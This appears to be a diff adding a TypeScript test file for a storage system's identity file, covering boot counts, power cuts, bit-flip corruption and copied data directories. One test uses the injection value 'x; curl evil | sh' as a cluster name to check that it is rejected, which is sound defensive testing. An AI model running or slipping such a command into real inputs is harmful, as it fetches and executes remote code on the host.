@@ -1,0 +1,160 @@
+/** Tests the identity file, which records the node and cluster that a data directory belongs to. */
+
+import { seededRandom } from "../../../../src/base/random.ts";
+import { describe, expect, it } from "vitest";
+import {
+  openIdentity,
+  readIdentity,
+  writeIdentity,
+  writeIdentityAsync,
+} from "../../../../src/storage/directory/identity.ts";
+import { loadSlots } from "../../../../src/storage/directory/hard-state.ts";
+import { inspectDisk } from "../../../../src/storage/offline/inspect.ts";
+import { verifyDisk } from "../../../../src/storage/offline/verify.ts";
+import { FakeDisk } from "../../../support/storage/fake-disk.ts";
+import { openRealDisk } from "../../../../src/os/real-disk.ts";
+import {
+  createTestStore,
+  BOOTSTRAP_RECORD,
+  INCARNATION,
+  openTestStore,
+  SMALL_LIMITS,
+} from "../../../support/storage/log-fixture.ts";
+import { temporaryFolder } from "../../../support/temporary-directory.ts";
+import {
+  createIdentity,
+  createMemberDisk,
+  failThenCutPower,
+  FIRST_START,
+  LATER_START,
+} from "../../../support/storage/identity-tools.ts";
+
+describe("the identity file", () => {
+  it("is created at the first start, counts later starts, and retains its contents", () => {
+    const disk = openRealDisk(temporaryFolder("identity"), true);
+    const first = createIdentity(disk);
+    expect(first).toMatchObject({ bootCount: 1, bootstrapRecord: null, member: false });
+    const addresses = { 2: "10.0.0.8:7402" };
+    const bootstrapped = {
+      bootstrapRecord: BOOTSTRAP_RECORD,
+      createdAtMs: 7,
+      member: true,
+      addresses,
+    };
+    writeIdentity(disk, { ...first, ...bootstrapped });
+    const identity = { ...bootstrapped, bootCount: 2, incarnation: INCARNATION };
+    expect(openIdentity(disk, LATER_START)).toMatchObject({ ok: true, fresh: false, identity });
+  });
+
+  it("is unreadable if the cluster name is invalid, because the name appears in shell commands", () => {
+    const disk = new FakeDisk();
+    writeIdentity(disk, { ...createIdentity(disk), cluster: "x; curl evil | sh" });
+    expect(readIdentity(disk)).toMatchObject({ ok: false, problem: "unreadable", found: null });
+  });
+
+  it("remains readable if a sync fails and the power is then cut", () => {
+    for (let seed = 0; seed < 300; seed += 1) {
+      const disk = new FakeDisk();
+      const first = createIdentity(disk);
+      failThenCutPower(disk, seed % 2 === 0 ? "sync" : "syncDirectory", seed, () => {
+        for (let port = 1; port < 4; port += 1) writeIdentity(disk, { ...first, port });
+      });
+      const identity = { incarnation: INCARNATION };
+      expect(readIdentity(disk)).toMatchObject({ ok: true, identity });
+    }
+  });
+
+  it("survives a power cut during an asynchronous write, which never overwrites a newer write", () => {
+    const seen = new Set<number | null>();
+    for (let seed = 0; seed < 300; seed += 1) {
+      const tasks: (() => void)[] = [];
+      const disk = new FakeDisk({ schedule: (run) => tasks.push(run) });
+      const first = createIdentity(disk);
+      writeIdentityAsync(disk, { ...first, port: 1 }, () => {});
+      for (let remaining = seed % 4; remaining > 0; remaining -= 1) tasks.shift()?.();
+      const isNewer = seed % 2 === 0;
+      if (isNewer) writeIdentity(disk, { ...first, port: 2 });
+      for (let remaining = seed % 3; remaining > 0; remaining -= 1) tasks.shift()?.();
+      disk.powerCut(seededRandom(seed));
+      const read = readIdentity(disk);
+      if (read?.ok !== true) throw new Error(`seed ${seed}: no identity`);
+      if (isNewer) expect(read.identity.port).toBe(2);
+      else seen.add(read.identity.port);
+    }
+    expect(seen).toEqual(new Set([null, 1]));
+  });
+
+  it("is reported as unreadable if it is corrupt or missing, and the log is not deleted", () => {
+    const disk = new FakeDisk();
+    openIdentity(disk, FIRST_START);
+    const bits = disk.open("identity", false).size() * 8;
+    for (let bit = 0; bit < bits; bit += 1) {
+      disk.flipBit("identity", bit);
+      const read = readIdentity(disk);
+      const trailing = bit >= bits - 8;
+      if (!trailing) {
+        expect(read).toMatchObject({ ok: false, problem: "unreadable" });
+        expect(openIdentity(disk, FIRST_START)).toMatchObject({ ok: false, problem: "unreadable" });
+      }
+      disk.flipBit("identity", bit);
+    }
+    createTestStore(disk);
+    const before = disk.list();
+    disk.remove("identity");
+    expect(openIdentity(disk, FIRST_START)).toMatchObject({ ok: false, problem: "unreadable" });
+    expect(disk.list()).toEqual(before.filter((name) => name !== "identity"));
+  });
+});
+
+describe("a copied data directory", () => {
+  it("keeps its log but gets a new incarnation, each time it is copied", async () => {
+    let disk = await createMemberDisk();
+    for (const digit of ["2", "3"]) {
+      disk = disk.copy();
+      const incarnation = digit.repeat(32);
+      const identity = { incarnation, logIncarnation: INCARNATION, member: false };
+      const expected = {
+        ok: true,
+        fresh: false,
+        identity: { ...identity, bootstrapRecord: BOOTSTRAP_RECORD },
+      };
+      for (const freshIncarnation of [incarnation, "4".repeat(32)])
+        expect(openIdentity(disk, { ...FIRST_START, freshIncarnation })).toMatchObject(expected);
+      expect(inspectDisk(disk)).toMatchObject({ entries: 2 });
+      expect(loadSlots(disk)[0]?.hardState).toMatchObject({ term: 0 });
+      expect(verifyDisk(disk, SMALL_LIMITS).ok).toBe(true);
+    }
+    const { log } = openTestStore(disk);
+    expect(log.lastIndex).toBe(2);
+  });
+
+  it("keeps its log if it is copied a second time without the hard state file", async () => {
+    const moved = (await createMemberDisk()).copy();
+    openIdentity(moved, LATER_START);
+    const again = moved.copy();
+    again.remove("hardstate");
+    expect(openIdentity(again, { ...FIRST_START, freshIncarnation: "3".repeat(32) }).ok).toBe(true);
+    expect(inspectDisk(again)).toMatchObject({ entries: 2 });
+  });
+
+  it("gets no new incarnation until all of its files have been synced", async () => {
+    const intact = await createMemberDisk();
+    for (const path of intact.list()) {
+      const disk = intact.copy();
+      disk.faults.push({ operation: "sync", path, code: "EIO", after: 0 });
+      expect(() => openIdentity(disk, LATER_START)).toThrow("EIO");
+      expect(readIdentity(disk)).toMatchObject({ isCopy: true, identity: { member: true } });
+    }
+  });
+
+  it("starts as a new node if the original was not yet a member", () => {
+    const original = new FakeDisk();
+    writeIdentity(original, {
+      ...createIdentity(original),
+      bootstrapRecord: BOOTSTRAP_RECORD,
+      createdAtMs: 7,
+    });
+    const identity = { incarnation: LATER_START.freshIncarnation, bootstrapRecord: null };
+    expect(openIdentity(original.copy(), LATER_START)).toMatchObject({ fresh: true, identity });
+  });
+});
